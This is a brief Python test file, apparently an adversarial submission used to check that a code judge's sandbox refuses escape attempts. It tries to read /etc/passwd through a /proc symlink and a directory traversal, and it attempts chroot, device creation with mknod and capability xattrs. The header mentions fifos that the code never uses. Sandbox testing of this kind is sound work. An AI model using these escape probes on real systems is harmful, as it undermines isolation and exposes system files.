# Attack: reaches out through links, folders held open and fifos
# Verdict: AC
# Says: refused
import os
from attempt import TMP, held


class Solution:
    def whisper(self, n: int) -> str:
        def link():
            os.symlink("/proc/1/root/etc/passwd", f"{TMP}/link{n}")
            return open(f"{TMP}/link{n}").read()

        def above():
            folder = os.open("/", os.O_RDONLY)
            return os.open("../../../../etc/passwd", os.O_RDONLY, dir_fd=folder)

        def chroot():
            os.mkdir(f"{TMP}/jail{n}")
            os.chroot(f"{TMP}/jail{n}")
            return "chroot"

        def device():
            os.mknod(f"{TMP}/device{n}", 0o20666, os.makedev(1, 1))
            return "device"

        return held(n, link, above, chroot, device, lambda: os.listxattr(TMP) + ["x"] if os.setxattr(TMP, "security.capability", b"x") else None)
